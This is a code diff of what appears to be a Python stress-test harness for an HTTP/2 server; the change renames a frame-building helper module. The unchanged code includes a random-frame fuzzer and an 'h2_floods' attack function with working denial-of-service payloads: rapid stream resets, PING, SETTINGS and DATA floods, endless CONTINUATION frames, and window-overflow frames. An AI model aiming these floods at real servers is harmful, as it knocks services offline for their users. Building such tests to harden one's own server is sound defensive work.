@@ -7,7 +7,7 @@ import gzip
 import json
 import socket
 
-import h2_by_hand
+import raw_h2
 import raw_http
 from raw_http import GZIP, ZSTD, Session, append_input, frame
 
@@ -221,29 +221,29 @@ def idle_connections(rng, stream):
 def random_h2(rng, stream):
     """Sends random HTTP/2 frames after a valid preface."""
     for _ in range(100):
-        data = h2_by_hand.PREFACE + h2_by_hand.frame(h2_by_hand.SETTINGS, 0, 0)
+        data = raw_h2.PREFACE + raw_h2.frame(raw_h2.SETTINGS, 0, 0)
         for _ in range(rng.randint(1, 20)):
             payload = rng.randbytes(rng.choice([0, 4, 5, 8, 100, 5000]))
-            data += h2_by_hand.frame(rng.randrange(12), rng.randrange(256), rng.choice([0, 1, 2, 3, 5, 1 << 30]), payload)
+            data += raw_h2.frame(rng.randrange(12), rng.randrange(256), rng.choice([0, 1, 2, 3, 5, 1 << 30]), payload)
         send_raw(stream.target, data, timeout=0.1)
-        send_raw(stream.target, h2_by_hand.PREFACE[: rng.randint(1, 24)] + rng.randbytes(rng.randint(0, 200)), timeout=0.1)
+        send_raw(stream.target, raw_h2.PREFACE[: rng.randint(1, 24)] + rng.randbytes(rng.randint(0, 200)), timeout=0.1)
 
 
 @attack
 def h2_floods(rng, stream):
     """Floods HTTP/2 with rapid resets, pings, settings, empty DATA frames and endless CONTINUATION frames."""
-    preface = h2_by_hand.PREFACE + h2_by_hand.frame(h2_by_hand.SETTINGS, 0, 0)
-    request = b"\x82\x86" + h2_by_hand.literal(b":path", b"/health") + h2_by_hand.literal(b":authority", b"localhost")
+    preface = raw_h2.PREFACE + raw_h2.frame(raw_h2.SETTINGS, 0, 0)
+    request = b"\x82\x86" + raw_h2.literal(b":path", b"/health") + raw_h2.literal(b":authority", b"localhost")
     resets = b"".join(
-        h2_by_hand.frame(h2_by_hand.HEADERS, 5, i, request) + h2_by_hand.frame(h2_by_hand.RST_STREAM, 0, i, b"\0\0\0\x08") for i in range(1, 40_001, 2)
+        raw_h2.frame(raw_h2.HEADERS, 5, i, request) + raw_h2.frame(raw_h2.RST_STREAM, 0, i, b"\0\0\0\x08") for i in range(1, 40_001, 2)
     )
     floods = [
         resets,
-        h2_by_hand.frame(h2_by_hand.PING, 0, 0, b"12345678") * 50_000,
-        h2_by_hand.frame(h2_by_hand.SETTINGS, 0, 0, b"\x00\x03\x00\x00\x00\x64") * 20_000,
-        h2_by_hand.frame(h2_by_hand.HEADERS, 4, 1, request) + h2_by_hand.frame(h2_by_hand.DATA, 0, 1) * 50_000,
-        h2_by_hand.frame(h2_by_hand.HEADERS, 0, 1, request) + h2_by_hand.frame(9, 0, 1, h2_by_hand.literal(b"x", b"y") * 1000) * 2000,
-        h2_by_hand.frame(h2_by_hand.WINDOW_UPDATE, 0, 0, b"\x7f\xff\xff\xff") * 3,
+        raw_h2.frame(raw_h2.PING, 0, 0, b"12345678") * 50_000,
+        raw_h2.frame(raw_h2.SETTINGS, 0, 0, b"\x00\x03\x00\x00\x00\x64") * 20_000,
+        raw_h2.frame(raw_h2.HEADERS, 4, 1, request) + raw_h2.frame(raw_h2.DATA, 0, 1) * 50_000,
+        raw_h2.frame(raw_h2.HEADERS, 0, 1, request) + raw_h2.frame(9, 0, 1, raw_h2.literal(b"x", b"y") * 1000) * 2000,
+        raw_h2.frame(raw_h2.WINDOW_UPDATE, 0, 0, b"\x7f\xff\xff\xff") * 3,
         b"\xff\xff\xff\x00\x00\x00\x00\x00\x01" + b"x" * 100_000,
     ]
     for flood in floods:
